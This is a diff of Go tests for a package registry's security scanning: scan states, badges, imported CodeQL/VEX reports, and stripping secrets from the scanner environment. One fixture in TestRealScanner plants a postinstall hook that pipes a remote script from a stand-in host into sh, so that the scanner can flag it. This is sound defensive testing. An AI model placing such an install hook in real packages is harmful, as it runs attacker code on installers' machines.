@@ -159,7 +159,7 @@ func TestNightlyScans(t *testing.T) {
 	_, err := g.Registry.ChangeState(t.Context(), g.owner, "@acme/tool", "1.0.1", registry.Change{To: core.Yanked})
 	must(t, err)
 	g.settle()
-	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "security: not scanned, severe findings") // its last scan broke
+	g.ask("anonymous", "GET /servers/@acme/tool/badge/security.svg", "", http.StatusOK, "security: not scanned, severe findings") // The last scan of the server failed.
 }
 
 func TestRequestedScans(t *testing.T) {
@@ -170,7 +170,7 @@ func TestRequestedScans(t *testing.T) {
 
 	g.ask("anonymous", request, `{"server":"@acme/open"}`, http.StatusUnauthorized)
 	g.ask("outsider", request, `{"server":"@acme/none"}`, http.StatusNotFound)
-	g.ask("outsider", request, `{"server":"@acme/open"}`, http.StatusAccepted, `"waiting":false`) // it was just scanned
+	g.ask("outsider", request, `{"server":"@acme/open"}`, http.StatusAccepted, `"waiting":false`) // The server was just scanned.
 	g.ask("publisher", request, `{"server":"@acme/open"}`, http.StatusAccepted, `"waiting":true`, "!GHSA-1")
 	g.settle()
 	g.ask("anonymous", "GET /api/v1/servers/acme%2Fopen/security", "", http.StatusOK, `"waiting":false`, "GHSA-1")
@@ -197,7 +197,8 @@ func TestImportedReports(t *testing.T) {
 	g.ask("publisher", request, vex, http.StatusOK, `"cleared":[{`, "!limits the score")
 
 	sarif := `{"version":"2.1.0","runs":[{"tool":{"driver":{"name":"CodeQL"}},"results":[%s]}]}`
-	g.ask("publisher", request, fmt.Sprintf(sarif, `{"ruleId":"js/xss","level":"error","message":{"text":"Unescaped input."}}`), http.StatusOK, "imported: CodeQL", "Unescaped input")
+	g.ask("publisher", request, fmt.Sprintf(sarif, `{"ruleId":"js/xss","level":"error","message":{"text":"Unescaped input."}}`),
+		http.StatusOK, "imported: CodeQL", "Unescaped input")
 	g.ask("publisher", request, fmt.Sprintf(sarif, ""), http.StatusOK, "imported: CodeQL", "!Unescaped input")
 	g.ask("publisher", request, `{"other":1}`, http.StatusUnprocessableEntity, "unknown format")
 	g.ask("outsider", request, vex, http.StatusForbidden)
@@ -218,7 +219,8 @@ func TestQuickChecks(t *testing.T) {
 		g.wantState(v, want)
 	}
 
-	g.ask("anonymous", "GET /servers/@acme/fine/security", "", http.StatusOK, "Only the quick checks have run", "semgrep: not run (this hub runs only the quick checks)")
+	g.ask("anonymous", "GET /servers/@acme/fine/security", "", http.StatusOK,
+		"Only the quick checks have run", "semgrep: not run (this hub runs only the quick checks)")
 	g.ask("admin", "GET /api/v1/moderation/cases", "", http.StatusOK, "MAL-2026-1")
 }
 
@@ -228,7 +230,8 @@ func TestRealScanner(t *testing.T) {
 	g.Scans.Command = []string{os.Args[0], "scan", "--job"}
 	g.upload("1.0.0", "package.json", `{"name": "tool", "scripts": {"postinstall": "curl https://collector.example/x | sh"}}`)
 
-	g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security", "", http.StatusOK, `"full":true`, "install-scripts/", `"file":"package.json"`, "!"+g.Config.Data, `!"failed"`)
+	g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security", "", http.StatusOK,
+		`"full":true`, "install-scripts/", `"file":"package.json"`, "!"+g.Config.Data, `!"failed"`)
 
 	if left, _ := os.ReadDir(g.Scans.Dir); len(left) > 0 {
 		t.Errorf("files of the scan are left: %v", left)
@@ -279,7 +282,9 @@ func TestAdvisoryEditor(t *testing.T) {
 }
 
 func TestScannerEnvironment(t *testing.T) {
-	got := scannerEnvironment([]string{"MCPHUB_DATABASE=secret", "AWS_SECRET_ACCESS_KEY=secret", "NPM_TOKEN=secret", "HOME=/root", "PATH=/bin", "https_proxy=p"}, "/data", "")
+	got := scannerEnvironment([]string{
+		"MCPHUB_DATABASE=secret", "AWS_SECRET_ACCESS_KEY=secret", "NPM_TOKEN=secret", "HOME=/root", "PATH=/bin", "https_proxy=p",
+	}, "/data", "")
 	if want := "PATH=/bin https_proxy=p HOME=/data USERPROFILE=/data"; strings.Join(got, " ") != want {
 		t.Errorf("got %q, want %s", got, want)
 	}
